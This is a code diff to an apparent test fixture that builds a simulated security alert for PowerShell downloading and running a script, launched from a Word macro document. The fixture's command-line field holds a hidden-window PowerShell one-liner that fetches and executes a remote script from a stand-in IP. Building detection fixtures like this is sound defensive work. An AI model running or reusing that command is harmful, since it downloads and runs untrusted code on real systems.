@@ -24,7 +24,7 @@ def make_alert(level: int, description: str, host: str = "web-7", **members: Any
 
 
 _TITLE = "PowerShell downloads and runs a script"
-_POWERSHELL = r"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe"
+_POWERSHELL = r"C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe"
 SYSMON = make_alert(
     12,
     _TITLE,
@@ -49,13 +49,13 @@ SYSMON = make_alert(
             "eventdata": {
                 **{f"other{number}": "x" for number in range(17)},
                 "image": _POWERSHELL,
-                "commandLine": rf"\"{_POWERSHELL}\" -nop -w hidden -c \"IEX (New-Object Net.WebClient)"
-                r".DownloadString('http://203.0.113.9/a.ps1')\" 2&gt;&amp;1",
-                "currentDirectory": r"C:\\Users\\ana\\Documents\\",
-                "user": r"CORP\\ana",
+                "commandLine": f'"{_POWERSHELL}" -nop -w hidden -c "IEX (New-Object Net.WebClient)'
+                ".DownloadString('http://203.0.113.9/a.ps1')\" 2>&1",
+                "currentDirectory": "C:\\Users\\ana\\Documents\\",
+                "user": r"CORP\ana",
                 "integrityLevel": "Medium",
                 "hashes": f"MD5={'a' * 32},SHA256={SHA256.upper()},IMPHASH={'b' * 32}",
-                "parentCommandLine": r"\"C:\\Program Files\\Microsoft Office\\WINWORD.EXE\" /n invoice.docm",
+                "parentCommandLine": r'"C:\Program Files\Microsoft Office\WINWORD.EXE" /n invoice.docm',
             },
         }
     },
